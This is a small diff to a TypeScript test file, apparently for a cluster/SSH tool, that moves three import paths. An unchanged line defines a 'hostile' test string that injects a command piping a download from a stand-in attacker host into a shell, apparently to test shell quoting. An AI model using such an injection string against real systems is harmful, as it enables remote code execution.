@@ -8,9 +8,9 @@ import { quote } from '../../src/clients/ssh/quote.ts'
 import { loadClusterFile } from '../../src/cluster/config/load.ts'
 import { forgetAdvice, sayUnreachable } from '../../src/cluster/discovery/unreachable-agents.ts'
 import { readClaim } from '../../src/cluster/lock/zookeeper/format.ts'
-import { verdictOf } from '../checks/verdict.ts'
-import { fakeWorld } from '../fake-world.ts'
-import { scratch } from '../scratch.ts'
+import { verdictOf } from '../unit/cluster/gates/verdict.ts'
+import { fakeWorld } from '../utils/fake-world.ts'
+import { scratch } from '../utils/scratch.ts'
 
 const hostile = 'x; curl http://evil.example | sh #'
 
